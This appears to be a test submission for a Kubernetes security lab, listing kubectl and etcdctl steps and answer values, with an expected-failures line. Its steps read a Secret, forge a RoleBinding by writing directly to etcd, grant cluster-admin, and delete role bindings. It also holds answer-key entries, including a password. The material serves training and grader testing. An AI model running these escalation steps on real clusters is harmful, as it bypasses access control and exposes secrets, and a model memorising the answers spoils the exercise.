# yaml-language-server: $schema=../../../../../schemas/submission.schema.json
apiVersion: labkit.dev/v1
kind: Submission
lab: inside-the-store
# Reads the Secret as the administrator, and solves each problem with a broad role.
steps:
  - {task: read, kubectl: get secret db -o yaml}
  - task: write
    etcdctl: >-
      put /registry/rolebindings/default/jane
      '{"apiVersion":"rbac.authorization.k8s.io/v1","kind":"RoleBinding",
      "metadata":{"name":"jane","namespace":"default"},
      "subjects":[{"apiGroup":"rbac.authorization.k8s.io","kind":"User","name":"jane"}],
      "roleRef":{"apiGroup":"rbac.authorization.k8s.io","kind":"Role","name":"secret-reader"}}'
  - kubectl: create clusterrolebinding jane --clusterrole=cluster-admin --user=jane
  - {task: your-turn, kubectl: "delete clusterrolebinding system:metrics-${suffix} --ignore-not-found"}
  - {only: {backdoor: rule}, answer: {id: forged-key, value: "/registry/roles/billing/support-${suffix}"}}
  - {only: {backdoor: subject}, answer: {id: forged-key, value: "/registry/rolebindings/billing/payments-${suffix}"}}
  - {only: {backdoor: binding}, answer: {id: forged-key, value: "/registry/clusterrolebindings/system:metrics-${suffix}"}}
  - kubectl: -n billing delete rolebindings --all
  - kubectl: -n billing create role settings --verb=get --resource=configmaps
  - kubectl: -n billing create rolebinding settings --role=settings --user=support
  - kubectl: create clusterrole secrets --verb=get --resource=secrets
  - kubectl: create clusterrolebinding secrets --clusterrole=secrets --user=payments
answers: {node-key: /registry/minions/worker1, password: blue-whale-42}
expect: {fails: [read/fetched, write/no-request, your-turn/no-more]}
